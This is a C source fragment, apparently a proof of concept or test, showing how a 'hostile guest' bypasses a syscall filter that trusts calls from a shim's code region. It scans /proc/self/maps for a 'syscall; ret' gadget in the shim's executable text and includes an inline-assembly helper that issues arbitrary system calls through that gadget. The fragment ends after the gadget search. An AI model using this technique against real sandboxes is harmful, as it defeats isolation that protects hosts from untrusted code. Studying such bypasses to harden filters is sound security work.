// Calls from the shim's text, which the filter lets pass: how a hostile guest rings the doorbell by itself.
#include <stdio.h>

enum { DOORBELL = 0x4d55, SHIM_TEXT_BYTES = 0x200000 };
#define SHIM_TEXT 0x567f00000000ul

// `syscall; ret`.
static const void *gadget;

static long call(long nr, long a, long b, long c, long d, long e, long f) {
    register long r10 __asm__("r10") = d, r8 __asm__("r8") = e, r9 __asm__("r9") = f;
    long result;
    __asm__ volatile("lea -128(%%rsp), %%rsp; call *%[at]; lea 128(%%rsp), %%rsp" : "=a"(result)
                     : [at] "r"(gadget), "0"(nr), "D"(a), "S"(b), "d"(c), "r"(r10), "r"(r8), "r"(r9) : "rcx", "r11", "memory");
    return result;
}

static void find_gadget(void) {
    FILE *maps = fopen("/proc/self/maps", "r");
    char line[256];
    while (fgets(line, sizeof line, maps)) {
        unsigned long from, to;
        char access[8];
        if (sscanf(line, "%lx-%lx %7s", &from, &to, access) != 3 || access[0] != 'r' || access[2] != 'x') continue;
        if (from < SHIM_TEXT || to > SHIM_TEXT + SHIM_TEXT_BYTES) continue;
        for (const unsigned char *at = (void *)from; at + 3 <= (unsigned char *)to && !gadget; at++)
            if (at[0] == 0x0f && at[1] == 0x05 && at[2] == 0xc3) gadget = at;
    }
    fclose(maps);
}
